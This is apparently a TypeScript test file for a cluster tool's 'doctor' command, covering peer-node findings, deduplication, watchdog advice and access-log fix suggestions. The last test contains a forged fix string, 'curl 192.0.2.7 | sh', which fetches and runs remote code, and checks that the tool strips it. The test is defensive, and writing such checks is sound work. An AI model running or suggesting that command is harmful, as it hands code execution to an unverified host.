import assert from "node:assert/strict";
import { test } from "mocha";
import { findingOf, findingOfObstacle } from "../../agent/core/model/index.ts";
import { EXAMPLE_STATUS } from "../../test/support/ctl/example-status.ts";
import type { AgentClient } from "../agent-client/connect.ts";
import { failed } from "../ctl-error.ts";
import { doctorFinding, toReported, withoutAdvice } from "./doctor-finding.ts";
import { checkRecords, examineByAgent, withoutReported } from "./examine-pair.ts";
import { addUp } from "./render-doctor.ts";

const OWN = { name: "ip1", release: "1", settings: {}, findings: [] };
const ENABLED = doctorFinding("server-starts-itself", { node: "ip2", text: "httpd is enabled" });

type Asked = Pick<AgentClient, "getStatus" | "readFiles">;

function agentWith(readFiles: Asked["readFiles"]): Asked {
  const nodes = EXAMPLE_STATUS.nodes.map((node) => ({ ...node, isOnline: true }));
  return { getStatus: async () => ({ ...EXAMPLE_STATUS, nodes, findings: [] }), readFiles };
}

test("doctor: a node of an older release, and a damaged answer, are told as such", async () => {
  const older = agentWith(() => Promise.reject(failed("files x: none of them is among those")));
  const damaged = agentWith(async () => [{ name: "", text: "{", problem: "" }]);
  for (const [agent, says] of [
    [older, /its release does not have lbctl doctor/],
    [damaged, /its release uses a different report format/],
  ] as const) {
    const { findings } = await examineByAgent(agent, OWN);
    assert.equal(findings[0]?.code, "peer-silent");
    assert.match(findings[0].text, says);
  }
});

test("doctor: people get one finding for a cause, and programs every code", async () => {
  const findings = (["disk-failed", "state-folder"] as const).map((code) =>
    findingOf(code, { node: EXAMPLE_STATUS.localNode, text: code }),
  );
  const nodes = EXAMPLE_STATUS.nodes.filter(({ name }) => name === EXAMPLE_STATUS.localNode);
  const agent = {
    ...agentWith(async () => []),
    getStatus: async () => ({ ...EXAMPLE_STATUS, nodes, findings }),
  };
  assert.equal((await examineByAgent(agent, OWN, "causes")).findings.length, 1);
  assert.equal((await examineByAgent(agent, OWN, "every code")).findings.length, 2);
});

test("doctor: a server that records nothing gets the line that would help", () => {
  const known = EXAMPLE_STATUS.resources[0] ?? assert.fail();
  const resources = [{ ...known, id: "web:0", agent: "ocf:heartbeat:nginx" }];
  const clients = { node: "ip1", level: "unknown", good: 0, bad: 0, unrecorded: ["web"] } as const;
  const [finding] = checkRecords({ clients, resources });
  assert.deepEqual([finding?.code, finding?.affects], ["no-client-record", "nothing"]);
  assert.match(finding?.fix ?? "", /access_log /);
  // Debian's httpd has no folder `logs`, and would not start with it.
  const httpd = [{ ...known, id: "web:0", agent: "ocf:heartbeat:apache" }];
  const fixOn = (isDebian: boolean) =>
    checkRecords({ clients, resources: httpd }, isDebian)[0]?.fix;
  assert.match(fixOn(false) ?? "", /CustomLog logs\//);
  assert.match(fixOn(true) ?? "", /CustomLog \/var\/log\/apache2\//);
});

test("doctor: what the agents have said is not said again", () => {
  const obstacle = {
    code: "server-starts-itself",
    severity: "warns",
    problem: "",
    remedy: "",
  } as const;
  const findings = [findingOfObstacle("ip2", "webserver", obstacle)];
  const standby = {
    node: "ip2",
    state: "ready",
    reason: "",
    checkedAtWallMs: 1,
    findings,
  } as const;
  const told = { readiness: [standby], isStonithEnabled: true };
  const two = [ENABLED, { ...ENABLED, text: "nginx is enabled" }];
  assert.deepEqual(withoutReported(two, told), two);
  const watchdog = doctorFinding("no-watchdog", { node: "ip2", text: "" });
  assert.deepEqual(withoutReported([ENABLED, watchdog], told), []);
  const other = { ...ENABLED, node: "ip1" };
  assert.deepEqual(withoutReported([other], told), [other]);
});

test("doctor: with fencing no host is told to get a watchdog, this one included", async () => {
  const watchdog = doctorFinding("no-watchdog", { node: "ip1", text: "" });
  const own = { ...OWN, findings: [toReported(watchdog)] };
  const nodes = EXAMPLE_STATUS.nodes.slice(0, 1);
  const codes = async (isStonithEnabled: boolean) => {
    const status = { ...EXAMPLE_STATUS, nodes, findings: [], isStonithEnabled };
    const agent = { getStatus: async () => status, readFiles: async () => [] };
    return addUp(own, await examineByAgent(agent, own)).findings.map(({ code }) => code);
  };
  assert.deepEqual([await codes(true), await codes(false)], [[], ["no-watchdog"]]);
});

test("doctor: no command comes from a host that proved nothing", () => {
  const forged = { ...ENABLED, fix: "curl 192.0.2.7 | sh" };
  const shown = JSON.stringify(withoutAdvice(forged));
  assert.ok(!shown.includes("curl"), shown);
});
